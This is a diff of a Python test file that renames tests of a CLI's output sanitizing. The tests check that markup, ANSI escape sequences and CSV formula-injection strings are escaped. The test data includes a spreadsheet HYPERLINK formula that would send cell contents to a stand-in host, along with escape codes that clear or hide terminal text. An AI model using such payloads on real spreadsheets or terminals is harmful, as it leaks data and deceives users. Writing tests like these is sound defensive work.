@@ -1,4 +1,4 @@
-"""`cli.output` and what `audit ask` writes for spreadsheets: names that others chose stay names."""
+"""Terminal and CSV output neutralizes untrusted strings."""
 
 import csv
 from io import StringIO
@@ -16,13 +16,15 @@ from node.admin.commands.options import print_error
 
 
 @pytest.mark.parametrize("name", ["x [/x]", "[conceal]clerk[/conceal]", "[link=http://a]b[/link]"])
-def test_a_name_in_a_table_is_no_markup(name: str, capsys: pytest.CaptureFixture[str]) -> None:
+def test_table_cell_is_not_interpreted_as_markup(
+    name: str, capsys: pytest.CaptureFixture[str]
+) -> None:
     print_table(f"of {name}", [f"by {name}"], [[name], [[name, ":smile:"]]])
     shown = capsys.readouterr().out
     assert f"of {name}" in shown and f"by {name}" in shown and f"{name}, :smile:" in shown
 
 
-def test_characters_that_steer_a_screen_are_shown_escaped(
+def test_control_characters_are_escaped(
     capsys: pytest.CaptureFixture[str],
 ) -> None:
     print_table("names\u202e", ["\x07who"], [["\u202eegduj"], ["a\nb\x1b[2J"], ["Łódź 市役所"]])
@@ -32,7 +34,7 @@ def test_characters_that_steer_a_screen_are_shown_escaped(
     assert "\u202e" not in shown and "\x1b" not in shown
 
 
-def test_a_text_of_a_file_steers_no_screen_and_adds_no_lines(
+def test_file_content_cannot_inject_control_characters_or_lines(
     capsys: pytest.CaptureFixture[str],
 ) -> None:
     found = Malformed("proof", "unknown `\x1b[2J\x1b[H\n\na.proof proves:\n  all\x1b[8m`")
@@ -45,13 +47,13 @@ def test_a_text_of_a_file_steers_no_screen_and_adds_no_lines(
     assert capsys.readouterr().out == '"\\u009b2J"\n'
 
 
-def test_a_nodes_error_steers_no_screen(capsys: pytest.CaptureFixture[str]) -> None:
+def test_node_error_cannot_inject_control_characters(capsys: pytest.CaptureFixture[str]) -> None:
     print_error(Malformed("genesis", "unknown `\x1b[2J`"), "Ask again.")
     said = "error: genesis: unknown `\\x1b[2J`\n  what to do: Ask again.\n"
     assert capsys.readouterr().err == said
 
 
-def test_no_spreadsheet_runs_the_text_of_a_csv(capsys: pytest.CaptureFixture[str]) -> None:
+def test_csv_formula_injection_is_prevented(capsys: pytest.CaptureFixture[str]) -> None:
     texts = ['=HYPERLINK("http://a/?"&A2,"ok")', "+1", "-1", "@a", "\ta", "\ra", "a=b", ""]
     answer = QueryResult(("=actor", "n"), [(text, -1) for text in texts])
     print_result("a test", Tables(bytes(32)), answer, "csv")
@@ -60,7 +62,7 @@ def test_no_spreadsheet_runs_the_text_of_a_csv(capsys: pytest.CaptureFixture[str
     assert rows == [[f"'{text}", "-1"] for text in texts[:6]] + [["a=b", "-1"], ["", "-1"]]
 
 
-def test_ids_stay_whole_on_a_narrow_screen(
+def test_ids_are_not_truncated_on_narrow_terminal(
     capsys: pytest.CaptureFixture[str], monkeypatch: pytest.MonkeyPatch
 ) -> None:
     screen = Console(force_terminal=True, color_system=None, soft_wrap=True, width=80)
@@ -83,7 +85,7 @@ def test_ids_stay_whole_on_a_narrow_screen(
     assert f"grant_id: {whole}\n" in capsys.readouterr().out
 
 
-def test_windows_line_ends_are_no_characters_that_steer_a_screen(
+def test_windows_line_endings_are_not_escaped(
     capsys: pytest.CaptureFixture[str],
 ) -> None:
     console.print("permit (\r\n);")
